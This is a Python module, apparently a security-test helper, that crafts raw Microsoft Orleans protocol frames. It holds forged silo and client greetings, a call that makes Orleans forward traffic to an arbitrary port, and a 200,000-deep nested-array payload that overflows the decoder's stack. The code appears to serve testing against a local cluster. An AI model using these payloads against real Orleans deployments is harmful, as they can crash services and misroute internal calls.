"""Just enough of Orleans' protocol to lie in it. The format is that of `MessageSerializer` in Orleans 10."""

import contextlib
import socket
import struct

import zkwire

_REQUEST = 1 << 16
_HAS_CONTEXT = 1 << 4

# What a silo of the cluster "coord" at 127.0.0.1:21999 sends first.
_SILO = bytes.fromhex(
    "20081503212020604256EA2A41117379732E73696C6FE0E021605A230FDD414930313131313131312D313131312D313131312D313131"
    "312D313131313131313131313131E0E02140097F000001017CAF0261F54E6209E0410B636F6F7264E0")
SILO_GREETING = struct.pack("<i", len(_SILO)) + _SILO


def _number(value):
    """The zeros at the low end of the first byte count the further bytes."""
    size = max(1, -(-value.bit_length() // 7))
    return ((value << size) | (1 << (size - 1))).to_bytes(size, "little")


def _name(text):
    """Orleans believes the hash that comes with a name."""
    return _number(len(text)) + bytes(4) + text if text else _number(0)


def _address(port):
    """A hash, the IP address, the port, and the generation 0."""
    address = bytes(4) + _number(4) + socket.inet_aton(zkwire.HOST) + _number(port) + bytes(4)
    return _number(len(address)) + address


def greeting(client=b"0"):
    """What a client of the cluster "coord" sends first."""
    body = (bytes.fromhex("20081503212020600000000041157379732E636C69656E74E0E021600000000041") + _number(len(client))
            + client + bytes.fromhex("E0E0C101410B636F6F7264E0"))
    return struct.pack("<i", len(body)) + body


def _call(target=(b"", b""), gateway=None, context=b""):
    """A client's call without a body. `gateway` is a port, and `context` is an encoded value."""
    header = (struct.pack("<Iq", _REQUEST | (_HAS_CONTEXT if context else 0), 1)
              + b"".join(map(_name, (b"sys.client", b"0", *target)))
              + _number(0) + (_address(gateway) if gateway else _number(0))
              + (_number(1) + _number(1) + context if context else b""))
    return struct.pack("<ii", len(header), 0) + header


def call_of_silo(port):
    """A call that Orleans passes on to whoever listens at that port."""
    return _call(target=(b"sys.svc.manifest", b"0"), gateway=port)


def nested_call():
    """A call with 200,000 nested arrays. They overflow the stack of Orleans' decoder."""
    return _call(context=b"\x29\x2f\x00\x03" * 200_000 + b"\xe0" * 200_000)


@contextlib.contextmanager
def sent(port, data):
    """A connection that has sent these bytes, or as many as the other side took."""
    with socket.create_connection((zkwire.HOST, port), zkwire.DEADLINE) as connection:
        with contextlib.suppress(ConnectionError):
            connection.sendall(data)
        yield connection
